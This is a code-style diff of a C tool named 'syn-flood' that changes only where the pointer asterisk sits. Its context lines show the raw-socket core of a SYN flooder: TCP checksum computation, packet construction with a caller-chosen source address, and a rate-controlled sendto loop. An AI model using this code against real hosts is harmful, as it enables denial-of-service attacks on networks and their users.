@@ -22,8 +22,8 @@ static double now_seconds(void) {
   return (double)t.tv_sec + (double)t.tv_nsec / 1e9;
 }
 
-static uint32_t sum_words(const void *data, size_t bytes, uint32_t sum) {
-  const uint8_t *at = data;
+static uint32_t sum_words(const void* data, size_t bytes, uint32_t sum) {
+  const uint8_t* at = data;
   for (size_t i = 0; i + 1 < bytes; i += 2) sum += (uint32_t)(at[i] << 8 | at[i + 1]);
   return sum;
 }
@@ -33,7 +33,7 @@ static uint16_t folded(uint32_t sum) {
   return htons((uint16_t)~sum);
 }
 
-int main(int argc, char **argv) {
+int main(int argc, char** argv) {
   if (argc != 7) {
     fprintf(stderr, "usage: syn-flood ADDR PORT FROM COUNT PER_SECOND SECONDS\n");
     return 2;
@@ -77,7 +77,7 @@ int main(int argc, char **argv) {
     packet.tcp.window = htons(64240);
     uint32_t sum = sum_words(&packet.ip.saddr, 8, IPPROTO_TCP + sizeof packet.tcp);
     packet.tcp.check = folded(sum_words(&packet.tcp, sizeof packet.tcp, sum));
-    if (sendto(fd, &packet, sizeof packet, 0, (struct sockaddr *)&to, sizeof to) < 0) failed += 1;
+    if (sendto(fd, &packet, sizeof packet, 0, (struct sockaddr*)&to, sizeof to) < 0) failed += 1;
     else sent += 1;
   }
   printf("{\"sent\":%llu,\"failed\":%llu}\n", (unsigned long long)sent, (unsigned long long)failed);
